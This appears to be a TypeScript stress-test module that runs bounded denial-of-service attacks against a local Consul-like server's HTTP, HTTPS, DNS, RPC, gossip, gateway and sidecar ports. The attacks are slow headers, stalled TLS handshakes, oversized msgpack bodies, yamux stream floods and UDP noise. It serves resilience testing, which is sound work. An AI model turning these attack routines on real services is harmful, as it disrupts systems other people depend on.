/**
 * Attacks on a server's ports by unauthenticated clients: slow, oversized, malformed, idle and greedy traffic. No
 * attack has a token, key or certificate. Each is bounded in connections and bytes per second, and runs until stopped.
 */
import { randomBytes } from 'node:crypto'
import { createSocket } from 'node:dgram'
import { connect, type Socket } from 'node:net'
import { setTimeout as delay } from 'node:timers/promises'
import { connect as connectTls } from 'node:tls'

const LOOPBACK = '127.0.0.1'
/** Delay before a closed connection is reopened. */
const AGAIN_MS = 250
/** Ramp-up period over which an attack opens its initial connections. */
const RAMP_MS = 500
/** Bandwidth limit per attack, modelled on a real network link rather than loopback. */
const BYTES_PER_S = 20_000_000
/** Interval between the bursts of a flood. */
const BURST_MS = 20

/** The ports of one datacenter. */
export interface Targets {
  readonly http: number
  readonly https: number
  readonly dns: number
  readonly server: number
  readonly gossip: number
  readonly gateway: number
  readonly sidecar: number
}

export type Attack = (targets: Targets, signal: AbortSignal) => Promise<void>

/** Keeps `count` connections open and runs `begin` on each. */
async function connections(
  port: number,
  count: number,
  signal: AbortSignal,
  begin: (socket: Socket) => unknown,
  dial = (): Socket => connect(port, LOOPBACK),
): Promise<void> {
  const one = async (_: unknown, at: number) => {
    await delay((RAMP_MS * at) / count)
    while (!signal.aborted) {
      const socket = dial()
      const over = new Promise<void>((resolve) => socket.once('close', () => resolve()))
      const stop = () => socket.destroy()
      socket.on('error', () => {})
      socket.once('connect', () => begin(socket))
      signal.addEventListener('abort', stop, { once: true })
      await over
      signal.removeEventListener('abort', stop)
      await delay(AGAIN_MS)
    }
  }
  await Promise.all(Array.from({ length: count }, one))
}

let paidUntilMs = performance.now()

/** Writes the pieces, respecting backpressure and the shared bandwidth limit. */
async function pour(socket: Socket, pieces: Iterable<Buffer | string>): Promise<void> {
  for (const piece of pieces) {
    paidUntilMs = Math.max(paidUntilMs, performance.now()) + (1000 * piece.length) / BYTES_PER_S
    await delay(paidUntilMs - performance.now())
    if (socket.destroyed) return
    if (socket.write(piece)) continue
    await new Promise<void>((resolve) => {
      socket.once('drain', () => resolve())
      socket.once('close', () => resolve())
    })
  }
}

const head = (method: string, path: string, headers = '') => `${method} ${path} HTTP/1.1\r\nHost: x\r\n${headers}\r\n`

function withBody(path: string, body: string): string {
  return head('PUT', path, `Content-Length: ${Buffer.byteLength(body)}\r\n`) + body
}

/** The start of a TLS handshake that is never completed. */
const STALLED_HELLO = Buffer.from('16030102000100', 'hex')

/** The header of an RPC request: `{Seq: 1, ServiceMethod: …}`. */
function rpcHeader(method: string): Buffer {
  const name = Buffer.from(method)
  return Buffer.concat([
    Buffer.from('82a353657101ad536572766963654d6574686f64', 'hex'),
    Buffer.from([0xa0 | name.length]),
    name,
  ])
}

/** Builds a yamux frame. Type 0 is data, type 1 is a window update, and flag 1 opens a stream. */
function yamux(type: number, flags: number, stream: number, payload: Buffer | number): Buffer {
  const frame = Buffer.alloc(12)
  frame[1] = type
  frame.writeUInt16BE(flags, 2)
  frame.writeUInt32BE(stream, 4)
  frame.writeUInt32BE(typeof payload === 'number' ? payload : payload.length, 8)
  return typeof payload === 'number' ? frame : Buffer.concat([frame, payload])
}

async function datagrams(port: number, signal: AbortSignal, make: () => Buffer, perBurst: number): Promise<void> {
  const socket = createSocket('udp4')
  socket.on('error', () => {})
  socket.on('message', () => {})
  while (!signal.aborted) {
    for (let each = 0; each < perBurst; each++) socket.send(make(), port, LOOPBACK, () => {})
    await delay(BURST_MS)
  }
  socket.close()
}

const DNS_QUESTION = Buffer.from('00010100000100000000000003776562077365727669636506636f6e73756c0000010001', 'hex')
const framed = (message: Buffer) => Buffer.concat([Buffer.from([0, message.length]), message])

export const ATTACKS: Readonly<Record<string, Attack>> = {
  'HTTP: idle connections': ({ http }, signal) => connections(http, 1_500, signal, () => {}),

  'HTTP: headers that never end': ({ http }, signal) =>
    connections(http, 300, signal, async (socket) => {
      socket.write('GET / HTTP/1.1\r\n')
      while (!socket.destroyed) {
        socket.write('X-A: b\r\n')
        await delay(500)
      }
    }),

  'HTTP: bodies in one-byte chunks': ({ http }, signal) =>
    connections(http, 2, signal, async (socket) => {
      socket.resume()
      socket.write(head('PUT', '/v1/catalog/register', 'Transfer-Encoding: chunked\r\n'))
      await pour(socket, Array(1_000).fill('1\r\nx\r\n'.repeat(2_000)))
    }),

  'HTTP: a million empty objects in a body': ({ http }, signal) =>
    connections(http, 2, signal, async (socket) => {
      const body = `{"Node":"x","Address":"x","Checks":[${'{},'.repeat(690_000)}{}]}`
      while (!socket.destroyed) {
        await pour(socket, [withBody('/v1/catalog/register', body)])
        await new Promise((resolve) => socket.once('data', resolve).once('close', resolve))
      }
    }),

  'HTTP: responses that are never read': ({ http }, signal) =>
    connections(http, 150, signal, (socket) => {
      socket.pause()
      socket.write(head('GET', '/v1/kv/large/?recurse').repeat(10))
    }),

  'HTTP: more blocking queries than waiter slots': ({ http }, signal) =>
    connections(http, 180, signal, (socket) => {
      socket.resume()
      socket.write(head('GET', `/v1/kv/${randomBytes(4).toString('hex')}?index=9999999&wait=10m`).repeat(60))
    }),

  'HTTPS: handshakes that stall': ({ https }, signal) =>
    connections(https, 1_500, signal, (socket) => socket.write(STALLED_HELLO)),

  'HTTPS: idle after the handshake': ({ https }, signal) =>
    connections(
      https,
      100,
      signal,
      () => {},
      () => connectTls({ port: https, host: LOOPBACK, rejectUnauthorized: false }),
    ),

  'DNS: TCP queries whose answers are never read': ({ dns }, signal) =>
    connections(dns, 200, signal, (socket) => {
      socket.pause()
      return pour(socket, Array(1_000).fill(Buffer.alloc(38_000, framed(DNS_QUESTION))))
    }),

  'DNS: idle connections': ({ dns }, signal) => connections(dns, 1_500, signal, () => {}),

  'DNS: random UDP packets': ({ dns }, signal) => datagrams(dns, signal, () => randomBytes(40), 50),

  'server port: idle connections and stalled handshakes': async ({ server }, signal) => {
    await Promise.all([
      connections(server, 700, signal, () => {}),
      connections(server, 700, signal, (socket) => socket.write(STALLED_HELLO)),
    ])
  },

  'server port: auto-encrypt clients that never request a certificate': ({ server }, signal) =>
    connections(
      server,
      200,
      signal,
      () => {},
      () => {
        const socket = connect({ port: server, host: LOOPBACK })
        socket.write(Buffer.from([7]))
        return connectTls({ socket, rejectUnauthorized: false })
      },
    ),

  'server port: twelve megabytes of nil in one request': ({ server }, signal) =>
    connections(server, 2, signal, async (socket) => {
      socket.resume()
      const nils = Buffer.alloc(12_000_000, 0xc0)
      const checks = Buffer.from('81a6436865636b73dd00b71b00', 'hex')
      await pour(socket, [Buffer.from([0]), rpcHeader('Catalog.Register'), checks, nils])
    }),

  'server port: requests that never end, on a thousand streams': ({ server }, signal) =>
    connections(server, 8, signal, async (socket) => {
      socket.resume()
      const begun = Buffer.concat([rpcHeader('Status.Ping'), Buffer.from('c604000000', 'hex'), Buffer.alloc(200_000)])
      socket.write(Buffer.from([4]))
      for (let stream = 1; stream < 2_000 && !socket.destroyed; stream += 2) {
        await pour(socket, [yamux(1, 1, stream, 0), yamux(0, 0, stream, begun)])
      }
    }),

  'server port: blocking queries on thousands of streams': ({ server }, signal) =>
    connections(server, 60, signal, async (socket) => {
      socket.resume()
      // {Key: "x", MinQueryIndex: 9999999}
      const query = Buffer.from('82a34b6579a178ad4d696e5175657279496e646578ce0098967f', 'hex')
      const call = Buffer.concat([rpcHeader('KVS.Get'), query])
      socket.write(Buffer.from([4]))
      for (let stream = 1; stream < 2_000 && !socket.destroyed; stream += 2) {
        await pour(socket, [yamux(1, 1, stream, 0), yamux(0, 0, stream, call)])
      }
    }),

  'gossip: long streams without the key': ({ gossip }, signal) =>
    connections(gossip, 200, signal, async (socket) => {
      socket.resume()
      const piece = randomBytes(100_000)
      await pour(socket, [Buffer.from([10, 1, 0, 0, 0, 1]), ...Array(90).fill(piece)])
    }),

  'gossip: random UDP packets': ({ gossip }, signal) => datagrams(gossip, signal, () => randomBytes(200), 50),

  'gateway: stalled ClientHellos': ({ gateway }, signal) =>
    connections(gateway, 1_500, signal, (socket) => socket.write(STALLED_HELLO)),

  'sidecar: handshakes that stall': ({ sidecar }, signal) =>
    connections(sidecar, 1_500, signal, (socket) => socket.write(STALLED_HELLO)),
}
